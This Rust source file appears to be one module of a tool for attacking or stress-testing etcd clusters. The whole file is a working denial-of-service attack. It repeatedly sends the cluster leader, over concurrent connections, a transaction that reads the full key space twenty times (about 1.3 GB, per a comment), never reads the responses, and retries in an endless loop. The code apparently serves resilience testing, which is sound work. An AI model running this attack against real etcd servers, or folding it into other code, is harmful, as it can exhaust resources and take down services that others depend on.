//! Requests the whole large key space 20 times in a single transaction, and doesn't read the response.

use std::time::Duration;

use anyhow::Result;
use stentor_proto::etcdserverpb::request_op::Request;
use stentor_proto::etcdserverpb::{RequestOp, TxnRequest};
use tokio::time::sleep;

use super::super::bulk;
use super::raw::Connection;
use super::{Done, Target, Targets};

/// Number of concurrent transactions.
const CONCURRENCY: usize = 2;
/// Number of reads per transaction. Their results have 1.3 GB in total.
const READS: usize = 20;
/// Pause after a response has started or was refused.
const RETRY_INTERVAL: Duration = Duration::from_millis(500);

pub(super) async fn run(targets: Targets) -> Result<()> {
    let read = || RequestOp { request: Some(Request::RequestRange(bulk::sorted(0))) };
    let transaction = TxnRequest { success: (0..READS).map(|_| read()).collect(), ..TxnRequest::default() };
    let attack = |target: Target, done: Done| {
        let transaction = transaction.clone();
        async move {
            loop {
                done.one();
                if let Ok(mut connection) = Connection::open(target.address()?).await {
                    let _unread = connection.call_unread("/etcdserverpb.KV/Txn", &transaction).await;
                    sleep(RETRY_INTERVAL).await;
                }
                sleep(RETRY_INTERVAL).await;
            }
        }
    };
    targets.attack_leader(CONCURRENCY, attack).await
}
